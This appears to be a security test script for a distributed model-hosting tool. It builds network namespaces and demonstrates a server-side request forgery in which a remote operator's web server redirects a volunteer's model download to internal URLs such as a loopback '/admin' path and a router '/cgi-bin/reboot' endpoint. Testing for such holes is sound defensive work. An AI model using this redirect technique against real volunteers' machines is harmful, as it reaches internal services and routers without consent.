#!/usr/bin/env python3
"""I13: an operator on the Internet still has a volunteer send GET requests to its own machine and router, by listing the volunteer itself as a tracker on loopback.

The invite's only tracker is a dummy on loopback. The volunteer's id and port are what it tells every peer. --control does not list it."""
import http.server, json, seclib as lib, os, subprocess, sys, threading, time
from seclib import Node, need, sh

FAR, NEAR, ROUTER = "203.0.113.10", "198.51.100.20", "192.168.1.1"

WEB = r'''
import http.server, os, re, sys
data = open(sys.argv[1], "rb").read()
class Handler(http.server.BaseHTTPRequestHandler):
    protocol_version = "HTTP/1.1"
    def do_GET(self):
        if os.path.exists(sys.argv[2]):
            self.send_response(302); self.send_header("Location", open(sys.argv[2]).read()); self.send_header("Content-Length", "0"); self.end_headers()
            return
        a, b = map(int, re.findall(r"\d+", self.headers["Range"]))
        self.send_response(206); self.send_header("ETag", '"1"'); self.send_header("Content-Range", f"bytes {a}-{b}/{len(data)}"); self.send_header("Content-Length", str(b - a + 1)); self.end_headers()
        self.wfile.write(data[a:b + 1])
http.server.ThreadingHTTPServer(("", int(sys.argv[3])), Handler).serve_forever()
'''


def test():
    # The operator's machine is a second namespace, one router away, so that its address is on no network of the volunteer's.
    far = lib.spawn("unshare", "-n", "sleep", "280", log=f"{lib.TMP}/far.log")
    lib.wait("the namespace", lambda: os.readlink(f"/proc/{far.pid}/ns/net") != os.readlink("/proc/self/ns/net"))
    there = ["nsenter", "-t", str(far.pid), "-n"]
    sh("ip", "link", "add", "near", "type", "veth", "peer", "name", "far", "netns", str(far.pid))
    for prefix, link, own, other in (([], "near", NEAR, FAR), (there, "far", FAR, NEAR)):
        for command in ("link set lo up", f"addr add {own}/32 dev {link}", f"link set {link} up", f"route add {other}/32 dev {link}"):
            sh(*prefix, "ip", *command.split())
    sh("ip", "addr", "add", f"{ROUTER}/32", "dev", "lo")

    hits, inner = [], next(lib.ports)

    class Inside(http.server.BaseHTTPRequestHandler):
        def do_GET(self):
            hits.append(f"{self.connection.getsockname()[0]}{self.path}")
            self.send_error(404)

        def log_message(self, *_):
            pass

    threading.Thread(target=http.server.ThreadingHTTPServer(("", inner), Inside).serve_forever, daemon=True).start()
    model, redirect, web = f"{lib.TMP}/m.gguf", f"{lib.TMP}/redirect", next(lib.ports)
    sh(lib.KESTREL, "generate", "--layers", "2", "--experts", "4", model)
    lib.spawn(*there, sys.executable, "-c", WEB, model, redirect, str(web), log=f"{lib.TMP}/web.log")
    time.sleep(1)

    op = Node("operator", ip=FAR)
    op.command = there + op.command
    op.do("init", f"127.0.0.1:{op.port}")
    op.do("publish", f"http://{FAR}:{web}/m.gguf", "--name", "m", "--no-profile")
    op.start("host", "--new-swarm", "--listen", f":{op.port}", "--advertise", f"{FAR}:{op.port + 1}")
    invite = op.do("invite").strip()

    volunteer = Node("volunteer")
    joined = subprocess.run([*volunteer.command, "join", invite], capture_output=True, text=True, timeout=90)
    need(joined.returncode == 0, joined.stderr)
    volunteer.start("serve", "--patience", "8s", "--listen", f":{volunteer.port}")
    me = json.loads(volunteer.first_line)
    if not lib.CONTROL:
        op.do("trackers", "--add", f"{me['id']}@127.0.0.1:{volunteer.port}")
    time.sleep(5)
    for target in (f"http://127.0.0.1:{inner}/admin?do=this", f"http://{ROUTER}:{inner}/cgi-bin/reboot"):
        with open(redirect, "w") as f:
            f.write(target)
        done = subprocess.run([*volunteer.command, "run", "m", "hello"], capture_output=True, text=True, stdin=subprocess.DEVNULL, timeout=90)
        print(done.stderr.strip()[-250:])
    return hits, f"a swarm whose every machine is at {FAR} had the volunteer request: {sorted(set(hits)) or 'nothing inside'}"


lib.main(test)
